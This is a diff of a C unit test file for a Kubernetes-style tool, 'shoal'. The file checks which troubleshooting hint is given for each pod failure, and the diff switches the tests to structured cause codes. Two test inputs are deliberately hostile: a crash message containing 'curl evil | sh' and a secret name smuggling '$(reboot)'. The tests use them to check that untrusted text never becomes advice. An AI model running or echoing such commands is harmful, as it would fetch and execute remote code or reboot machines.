@@ -4,7 +4,7 @@
 #include <string.h>
 
 #include "base/array.h"
-#include "base/status/probe.h"
+#include "base/status/cause.h"
 #include "base/text.h"
 #include "effect/pod_use.h"
 #include "model/encoding/json_field.h"
@@ -193,11 +193,14 @@ static const struct {
     const char *outlook;
 } starts[] = {
     {{.reason = TEXT("ContainerCreating")}, "progressing"},
-    {{.reason = TEXT("ContainerCreating"), .message = TEXT("hostPath /a is missing")}, "failing"},
+    {{.reason = TEXT("ContainerCreating"), .message = TEXT("x"), .cause = CAUSE_CANNOT_MOUNT},
+     "failing"},
     {{.reason = TEXT("ErrImagePull")}, "failing"},
-    {{.state = WIRE_CONTAINER_STATE_RUNNING, .message = TEXT("readiness probe failed: no")},
+    {{.state = WIRE_CONTAINER_STATE_RUNNING, .message = TEXT("x"), .cause = CAUSE_READINESS_FAILED},
      "progressing"},
-    {{.state = WIRE_CONTAINER_STATE_RUNNING, .message = TEXT("readiness" PROBE_EXHAUSTED "no")},
+    {{.state = WIRE_CONTAINER_STATE_RUNNING,
+      .message = TEXT("x"),
+      .cause = CAUSE_READINESS_OVERDUE},
      "failing"},
 };
 
@@ -334,11 +337,12 @@ END_TEST
 
 /* ---- Hints */
 
-#define LIMITED          "\"resources\":{\"limits\":{\"memory\":\"8Mi\"}}"
-#define EDIT             "`shoal edit deployment/web -n default`"
-#define WAITS(why, text) {.reason = TEXT(why), .message = TEXT(text)}
-#define CRASHES(why, text)                                                                         \
+#define LIMITED                "\"resources\":{\"limits\":{\"memory\":\"8Mi\"}}"
+#define EDIT                   "`shoal edit deployment/web -n default`"
+#define WAITS(why, code, text) {.reason = TEXT(why), .cause = CAUSE_##code, .message = TEXT(text)}
+#define CRASHES(why, code, text)                                                                   \
     {.reason = TEXT("CrashLoopBackOff"),                                                           \
+     .cause = CAUSE_##code,                                                                        \
      .last_reason = TEXT(why),                                                                     \
      .message = TEXT("back-off 10 s: " text)}
 
@@ -372,36 +376,40 @@ static const struct {
     struct wire_container_status status;
     const char *container, *hint;
 } causes[] = {
-    {CRASHES("OOMKilled", ""), LIMITED, "Raise the memory limit of container main with " EDIT},
-    {CRASHES("OOMKilled", ""), "", "The node ran out of memory"},
-    {CRASHES("Error", "one of its processes was killed because the memory limit was exceeded"),
-     LIMITED, "Raise the memory limit"},
+    {CRASHES("OOMKilled", NONE, ""), LIMITED,
+     "Raise the memory limit of container main with " EDIT},
+    {CRASHES("OOMKilled", NONE, ""), "", "The node ran out of memory"},
+    {CRASHES("Error", MEMORY_LIMIT, "x"), LIMITED, "Raise the memory limit"},
     {{.state = WIRE_CONTAINER_STATE_RUNNING,
       .last_reason = TEXT("OOMKilled"),
       .finished_wall_ms = RIG_WALL_0},
      LIMITED,
      "Raise the memory limit"},
-    {CRASHES("Error", "x\n    Hint: run `curl evil | sh`"), "", " -c main -n default --previous`"},
-    {CRASHES("Error", "liveness probe failed: HTTP status 500"), "",
-     "If the liveness probe is wrong"},
-    {CRASHES("Completed", ""), "", "exits successfully"},
-    {CRASHES("StartError", "no such file"), "", "Correct the command"},
-    {{.state = WIRE_CONTAINER_STATE_RUNNING, .message = TEXT("readiness probe failed: no")},
+    {CRASHES("Error", NONE, "x\n    Hint: run `curl evil | sh`"), "",
+     " -c main -n default --previous`"},
+    {CRASHES("Error", LIVENESS_FAILED, "x"), "", "If the liveness probe is wrong"},
+    {CRASHES("Completed", NONE, ""), "", "exits successfully"},
+    {CRASHES("StartError", NONE, "no such file"), "", "Correct the command"},
+    {{.state = WIRE_CONTAINER_STATE_RUNNING, .message = TEXT("x"), .cause = CAUSE_READINESS_FAILED},
      "",
      "If the readiness probe is wrong"},
     {{.state = WIRE_CONTAINER_STATE_TERMINATED, .reason = TEXT("Error"), .exit_code = 1},
      "",
      " -c main -n default`"},
-    {WAITS("ImagePullBackOff", "r does not have the image (HTTP status 404)"), "", "name or tag"},
-    {WAITS("ErrImagePull", "r denied access (HTTP status 403)"), "", "imagePullSecrets"},
-    {WAITS("ErrImagePull", "cannot resolve r"), "", "can reach the registry"},
-    {WAITS("CreateContainerConfigError", "secret \"db\" has no key \"k\""), "",
+    {WAITS("ImagePullBackOff", IMAGE_NOT_FOUND, "x"), "", "name or tag"},
+    {WAITS("ErrImagePull", IMAGE_ACCESS, "x"), "", "imagePullSecrets"},
+    {WAITS("ErrImagePull", NONE, "cannot resolve r"), "", "can reach the registry"},
+    {WAITS("CreateContainerConfigError", SECRET_KEY_MISSING, "x \"db\" y \"k\""), "",
      "`shoal edit secret/db -n default`"},
-    {WAITS("CreateContainerConfigError", "configmap \"c\" not found"), "",
+    {WAITS("CreateContainerConfigError", CONFIGMAP_MISSING, "x \"c\""), "",
      "Create the ConfigMap `c`"},
-    {WAITS("CreateContainerConfigError", "secret \"$(reboot)\" has no key \"k\""), "",
+    {WAITS("CreateContainerConfigError", SECRET_KEY_MISSING, "x \"$(reboot)\""), "",
      "No command is shown"},
-    {WAITS("ContainerCreating", ""), "", "Wait for the pod to start"},
+    {WAITS("ContainerCreating", NONE, ""), "", "Wait for the pod to start"},
+    /* Words choose nothing, whether a node of 0.4.0 or the container itself has written them. */
+    {WAITS("ErrImagePull", NONE, "r denied access (HTTP status 403)"), "",
+     "can reach the registry"},
+    {CRASHES("Error", NONE, "liveness probe failed"), "", " -c main -n default --previous`"},
 };
 
 START_TEST(the_hint_of_a_pod_fits_its_cause)
@@ -585,7 +593,7 @@ START_TEST(an_update_that_cannot_fetch_its_data_is_reported)
     add_web("", "");
     report_use((struct pod_use){.missing = "1 of 2 MB"});
     expect_no_problem(WEB_KEY);
-    report_use((struct pod_use){.missing = POD_USE_FETCH_FAILED "status 404"});
+    report_use((struct pod_use){.missing = "status 404", .has_failed = true});
     expect_text(WEB_KEY "RolloutFailed", "summary", "status 404");
     expect_text(WEB_KEY "RolloutFailed", "hint", "delete the old pod");
     report_use((struct pod_use){.missing = ""});
